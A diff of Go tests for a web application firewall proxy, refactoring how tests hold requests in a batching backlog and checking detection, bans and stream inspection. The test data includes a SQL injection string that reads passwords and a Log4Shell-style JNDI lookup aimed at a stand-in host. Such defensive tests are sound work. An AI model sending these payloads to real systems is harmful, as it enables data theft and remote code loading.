@@ -1,7 +1,6 @@
 package proxy
 
 import (
-	"context"
 	"fmt"
 	"math/rand/v2"
 	"net/http"
@@ -13,7 +12,6 @@ import (
 
 	"github.com/google/go-cmp/cmp"
 
-	"sluice/internal/task"
 	"sluice/internal/testkit"
 	"sluice/internal/testkit/long"
 	"sluice/proxy/firewall"
@@ -26,11 +24,10 @@ const (
 	attackInQuery = "?q=1%27%20UNION%20SELECT%20password%20FROM%20users--"
 )
 
-// runBacklog has the gateway report in batches, as a node does.
-func (f *fixture) runBacklog() {
-	worker := task.Start(f.RunBacklog)
-	f.t.Cleanup(func() { worker.Stop(context.Background()) })
-	testkit.Await(f.t, "the backlog takes requests", f.backlog.hasRoom)
+// holdBacklog lets requests wait in the backlog until the test asks for their reports.
+func (f *fixture) holdBacklog() {
+	f.stopBacklog()
+	f.backlog.setTimer(time.NewTimer(time.Hour))
 }
 
 // sendMixed sends the request with this number. Some have an attack in the query, in a field that the route removes,
@@ -61,8 +58,8 @@ func TestTheBacklogChangesNoVerdictAndLosesNoLine(t *testing.T) {
 	const clients, each = 4, backlogSize
 	verdicts := func(inBatches bool) map[any]any {
 		g := newFixture(t, http.HandlerFunc(echo), detecting+openRoute)
-		if inBatches {
-			g.runBacklog()
+		if !inBatches {
+			g.stopBacklog()
 		}
 		var wg sync.WaitGroup
 		for client := range clients {
@@ -100,7 +97,6 @@ func TestTheBacklogChangesNoVerdictAndLosesNoLine(t *testing.T) {
 
 func TestAttacksOfOneBatchWaitForTheEngine(t *testing.T) {
 	g := newFixture(t, http.HandlerFunc(echo), strings.Replace(detecting, "1024", "1", 1)+openRoute)
-	g.runBacklog()
 	const attacks = backlogSize / 4
 	for n := range attacks {
 		g.get(fmt.Sprint("/items/", n, attackInQuery))
@@ -117,7 +113,7 @@ func TestGuessesDoNotWaitInTheBacklog(t *testing.T) {
 		guesses.Add(1)
 		w.WriteHeader(http.StatusUnauthorized)
 	}), "waf: {detector: {mode: enforce, brute_force: {count: 5}}}\n"+openRoute, "trusted_proxies: [127.0.0.1]")
-	g.backlog.setTimer(time.NewTimer(time.Hour)) // it takes requests, and nobody reports them
+	g.holdBacklog()
 	for range 20 {
 		g.do("POST", "/otp", nil, "X-Forwarded-For: 203.0.113.1")
 		testkit.Await(t, "the request has ended", func() bool { return g.serving.Load() == 0 })
@@ -130,7 +126,7 @@ func TestGuessesDoNotWaitInTheBacklog(t *testing.T) {
 func TestSuccessesReachADetectorThatBansBeforeLaterFailures(t *testing.T) {
 	for mode, want := range map[string]bool{"enforce": true, "observe": false} {
 		g := newFixture(t, http.HandlerFunc(echo), "waf: {detector: {mode: "+mode+"}}\n"+openRoute)
-		g.backlog.setTimer(time.NewTimer(time.Hour)) // it takes requests, and nobody reports them
+		g.holdBacklog()
 		g.get("/items")
 		testkit.Await(t, "the request has ended", func() bool { return g.serving.Load() == 0 })
 		if got := g.backlog.queue[0].observed; got != want {
@@ -143,7 +139,7 @@ func TestSuccessesReachADetectorThatBansBeforeLaterFailures(t *testing.T) {
 func TestDetectedAttacksDoNotWaitInTheBacklogIfTheyLeadToABan(t *testing.T) {
 	enforcing := strings.Replace(detecting, "mode: detect", "mode: detect, detector: {mode: enforce}", 1)
 	g := newFixture(t, http.HandlerFunc(echo), enforcing+openRoute)
-	g.backlog.setTimer(time.NewTimer(time.Hour)) // it takes requests, and nobody reports them
+	g.holdBacklog()
 	g.get("/items" + attackInQuery)
 	g.do("POST", "/items", strings.NewReader(attackInQuery[1:]), "Content-Type: application/x-www-form-urlencoded")
 	g.get("/items")
@@ -155,7 +151,7 @@ func TestDetectedAttacksDoNotWaitInTheBacklogIfTheyLeadToABan(t *testing.T) {
 
 func TestRequestsThatHoldMuchMemoryDoNotWaitInTheBacklog(t *testing.T) {
 	g := newFixture(t, http.HandlerFunc(echo), detecting+openRoute)
-	g.backlog.setTimer(time.NewTimer(time.Hour)) // it takes requests, and nobody reports them
+	g.holdBacklog()
 	waits := func(path string, fields ...string) bool {
 		before := g.backlog.added.Load()
 		g.get(path, fields...)
@@ -182,7 +178,7 @@ func (brokenInspection) TryRecord(firewall.Exchange) bool { panic("a bug in the 
 func TestAPanicInABatchLosesNoLineAndNoPlace(t *testing.T) {
 	g := newFixture(t, http.HandlerFunc(echo), detecting+openRoute)
 	g.panics = true
-	g.backlog.setTimer(time.NewTimer(time.Hour))
+	g.holdBacklog()
 	for range 3 {
 		g.get("/items")
 	}
@@ -196,7 +192,6 @@ func TestAPanicInABatchLosesNoLineAndNoPlace(t *testing.T) {
 
 func TestCatchUpMakesARequestKnown(t *testing.T) {
 	g := newFixture(t, http.HandlerFunc(echo), detecting+openRoute)
-	g.runBacklog()
 	id := g.get("/items").Header.Get("X-Request-Id")
 	testkit.Await(t, "the request has ended", func() bool { return g.serving.Load() == 0 })
 	g.CatchUp()
@@ -207,7 +202,6 @@ func TestCatchUpMakesARequestKnown(t *testing.T) {
 
 func TestAStreamIsInspectedWhenItOpens(t *testing.T) {
 	g := newFixture(t, http.HandlerFunc(silentStreams), detecting+openRoute)
-	g.runBacklog()
 	attack := []string{"${jndi:ldap://a.example/x}"}
 	g.beginStream("GET", http.Header{"X-Note": attack})
 	g.beginStream("GET", http.Header{"X-Note": attack, "Upgrade": {"websocket"}, "Connection": {"Upgrade"}})
